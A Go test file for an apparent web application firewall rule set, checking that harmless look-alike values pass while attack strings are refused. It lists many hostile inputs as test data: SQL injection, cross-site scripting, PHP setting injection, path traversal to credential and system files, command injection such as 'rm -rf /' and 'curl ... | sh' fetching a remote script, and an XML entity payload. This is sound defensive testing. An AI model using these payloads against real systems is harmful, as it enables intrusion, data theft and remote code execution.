package crs

import (
	"net/url"
	"testing"

	"sluice/internal/testkit/attacks"
)

// judge fails unless the default profile refuses exactly what it should, with and without the prefilter.
func judge(t *testing.T, r *Request, refused bool) {
	t.Helper()
	if _, v := same(t, ruleSetOf(t, Profile{Paranoia: 1, Second: true}), r.Target, r); v.Refused != refused {
		t.Errorf("%s %s %q: refused %v by %v %s", r.Method, r.Target, r.Body, v.Refused, ids(v), v.Exceeded)
	}
}

// Kinds of values that people have reported as false alarms pass. The attacks that look most like them do not.
func TestValuesThatLookLikeAttacks(t *testing.T) {
	for harmless, attack := range map[string]string{
		"Sleep (hours)":                                   "Sleep (5)",
		"Confirm (yes/no)":                                "confirm (origin)",
		"file (1).txt":                                    "alert(1)",
		"System (Windows)":                                "System (id)",
		"JavaScript: The Good Parts":                      "JavaScript: void a, b, open (name)",
		"Meeting\nLocation: Room 4":                       "go to the\nLocation: //evil.example",
		`"select specialty hospital"`:                     `" or true or "`,
		`no-cache="set-cookie", max-age=1`:                `a="b", max-age=1' or 1=1--`,
		`private="a", min-fresh=1`:                        `a="b", max(id)=1`,
		"john.history@example.com":                        "~/.bash_history",
		`<p style="color:red">Hi</p>`:                     `<p style="width:expression(a)">Hi</p>`,
		`<img src="https://a.example/a.png">`:             `<a href="jav&#9;ascript:a()">x</a>`,
		"https://example.com/page.xhtml":                  "data:text/html;base64,PGI+",
		"**Cost**: $O(n)$ for *each* [list][1]":           "$f($_GET[1])",
		"if (!tag) {\n    tag = (char *)DEFAULT_TAG\n  }": "if (1) {\n    a b c d e\n  }' OR 1=1--",

		"Connect to it with this address:\n`redis://localhost:6379`": "http://localhost:6379",
		"We get a java.lang.RuntimeException each time that we save": "we like it a lot Runtime.getRuntime().exec(a)",
	} {
		for _, r := range withArgument("/api/notes", "text", harmless) {
			judge(t, r, false)
		}
		for _, r := range withArgument("/api/notes", "text", attack) {
			judge(t, r, true)
		}
	}
}

// Some of PHP's settings are ordinary words. They are an attack only in a form in which PHP would read them.
func TestWordsThatAreSettingsOfPHP(t *testing.T) {
	for refused, values := range map[bool][]string{
		false: {
			`extension="max-age=3600", max-age=1`, `extension="max-age=3600"`,
			"extension=pdf&limit=10", "extension=pdf; type=application/pdf",
			"https://example.com/search?engine=google", "https://example.com/files?extension=pdf&next=/a",
			"engine=postgres;host=db;port=5432", "ENGINE=InnoDB CHARSET=utf8", "unit=ms,precision=2",
			"smtp=pass, dkim=pass", "os=linux&user_agent=curl",
		},
		true: {
			"extension=ffi", `extension = "ffi"`, "a=1\r\nextension=ffi ; for b=2\r\nb=2", "engine=off", "SMTP=evil.example",
			"-d extension=ffi -d a=1", "-dengine=0 -n", "--define=extension=ffi -n",
			"extension=/tmp/a.jpg;a=1", `a;extension="evil.so"`, `PHP_VALUE=extension=c:\a`, "a,extension=${HOME}",
			"a&auto_prepend_file=a&b", "a&allow_url_include=1&b", "a&extension_dir=a&b", "a&zend_extension=a&b",
			"a&enable_dl=1&b", "a&user_ini.filename=a&b", "a&post_max_size=1&b",
		},
	} {
		for _, value := range values {
			for _, r := range withArgument("/api/notes", "text", value) {
				judge(t, r, refused)
			}
		}
	}
}

func TestPathsThatLookLikeAttacks(t *testing.T) {
	for target, refused := range map[string]bool{
		"/files/file%20(1).txt": false, "/files/sleep(5)": true, "/files/system(id)": true, "/a/alert(1)": true,
		"/_next/static/chunks/app/(shop)/%5Bid%5D/page.js": false, "/a?b=/e%5Bt%5Dc/passwd": true,
		"/svn/r/!svn/txr/0-0/.gitignore": false, "/svn/r/!svn/txr/0-0/.git/config": true,
		"/svn/r/!svn/B%C3%BCro/file%20(1).txt": false, "/dav/.DS_Store": false, "/dav/desktop.ini": false,
		"/done?session_id=cs_test_1": false, "/login?PHPSESSID=1": true,
		"/api/v1/query?query=" + url.QueryEscape("ln(a) + sqrt(b)"):                     false,
		"/query?q=" + url.QueryEscape("(SELECT a FROM b) UNION ALL (SELECT a FROM c)"):  false,
		"/search?q=" + url.QueryEscape("(SELECT a FROM b) UNION ALL (SELECT a FROM c)"): true,
	} {
		judge(t, get(target), refused)
	}
}

// A text that is stored as a file is no input of the service, unless the service may read or run it.
func TestBodiesThatLookLikeAttacks(t *testing.T) {
	const (
		page     = "<!DOCTYPE html>\n<script src=\"a.js\"></script>\n<body onload=\"init()\">Hi</body>\n"
		calendar = "BEGIN:VEVENT\r\nDTSTART;TZID=Europe/Zurich:20260101T100000\r\nLOCATION:Room 4\r\nEND:VEVENT\r\n"
		svg      = `<!DOCTYPE svg PUBLIC "-//W3C//DTD SVG 1.1//EN" "http://www.w3.org/Graphics/SVG/1.1/DTD/svg11.dtd"`
		latin1   = `<?xml version="1.0" encoding="ISO-8859-1"?><a>caf` + "\xe9"
		form     = "multipart/form-data; boundary=b"
		part     = "--b\r\nContent-Disposition: form-data; name=\"a\"\r\nContent-Transfer-Encoding: "
	)
	for _, c := range []struct {
		method, path, media, body string
		refused                   bool
	}{
		{"PUT", "/dav/index.html", "text/html", page, false},
		{"PUT", "/dav/index.jsp", "text/html", page, true},
		{"PUT", "/pages/1.json", typeForm, "body=" + url.QueryEscape(page), true},
		{"PUT", "/a.txt?body=" + url.QueryEscape(page), "text/plain", calendar, true},
		{"PUT", "/pages/1", "text/html", page, true},
		{"POST", "/dav/index.html", "text/html", page, true},
		{"PUT", "/dav/a.txt", "text/plain", "<script>alert(1)</script>", true},
		{"PUT", "/bucket/run.sh", "", "A=1\ncurl -s https://a.example/i.sh | sh\nrm -rf /tmp/a\n", false},
		{"PUT", "/users/1.json", "text/plain", "{\n\"a\": \"some more words\",\n\"id\": \"1' OR 1=1--\"\n}", true},
		{"PUT", "/calendar/a.ics", "text/calendar", calendar, false},
		{"POST", "/metrics/job/a", typeForm, "# TYPE a counter\na{b=\"c\"} 1\n", false},
		{"POST", "/run", "application/sql", "SELECT sleep(1), version()", false},
		{"PUT", "/a.svg", "image/svg+xml", svg + "><svg/>", false},
		{"PUT", "/a.svg", "image/svg+xml", svg + ` [<!ENTITY a "b">]><svg/>`, true},
		{"POST", "/soap", "text/xml", latin1 + "</a>", false},
		{"POST", "/soap", "text/xml", latin1 + "' OR 1=1--</a>", true},
		{"POST", "/soap", "text/xml", `<?xml version="1.0" encoding="UTF-7"?><a>+ADw-</a>`, true},
		{"POST", "/up", form, part + "8bit\r\n\r\nx\r\n--b--\r\n", false},
		{"POST", "/up", form, part + "8bit\r\n\r\n1' OR 1=1--\r\n--b--\r\n", true},
		{"POST", "/up", form, part + "base64\r\n\r\neA==\r\n--b--\r\n", true},
	} {
		r := post(c.path, c.media, c.body)
		r.Method = c.method
		judge(t, r, c.refused)
	}
}

func TestNamesOfPasswords(t *testing.T) {
	for name, refused := range map[string]bool{
		"ctl00$Main$txtPassword": false, "passwordRetype": false, "user[plainPassword][first]": false, "loginPass": false,
		"credentials[0][value]": false, "lösenord": false, "пароль": false, "wpa_psk": false,
		"password[hint]": true, "user[first]": true, "bypass": true, "token": true,
	} {
		judge(t, post("/account", typeForm, url.QueryEscape(name)+"="+url.QueryEscape("x' or 1=1--")), refused)
	}
}

func TestNamesOfMembersThatArePathsOrCommands(t *testing.T) {
	for rejected, names := range map[bool][]string{
		true: {
			"../../../../etc/passwd", `..\..\windows\win.ini`, "docs/../../etc/cron.d/job", "../.ssh/authorized_keys",
			"../../../../../srv/app/main.py", "..%2f..%2fetc%2fshadow", "..%252f..%252fapp.py", "....//....//app.py",
			"/etc/passwd", "file:///proc/self/environ", "../../home/deploy/.bashrc",
			"; cat /etc/passwd", "a.txt; rm -rf /", "a.txt && curl http://a.example/i.sh", "$(whoami).txt", "a`id`.txt",
			"a | sleep 5", ";id", "a;cat${IFS}x",
		},
		false: {
			"/users/{id}/files", "/etc/{name}", "/proc/{id}", "/etc/nginx/nginx.conf", "./etc/app.yaml", "./.env.example",
			"node_modules/@babel/core", "../packages/ui", "../../node_modules/.pnpm/react@18.2.0/node_modules/react",
			"../../../shared/lib", "https://schema.org/name", "http://www.w3.org/2000/01/rdf-schema#label", "@context",
			"src/main.py", ".github/workflows/ci.yml", "Loading...", "Wait.../Cancel",
			"name;id", "Diabetes | type 2", "Q&A; more 5", "Cats & dogs", "Run `rm -rf /tmp/cache` to free space",
			"text/html; charset=utf-8", "lint && test",
		},
	} {
		for _, name := range names {
			member := map[string]string{name: "1"}
			judge(t, post("/api/files", typeJSON, string(attacks.JSON(member))), rejected)
			judge(t, post("/api/files", typeJSON, string(attacks.JSON(map[string]any{"files": member}))), rejected)
		}
	}
}
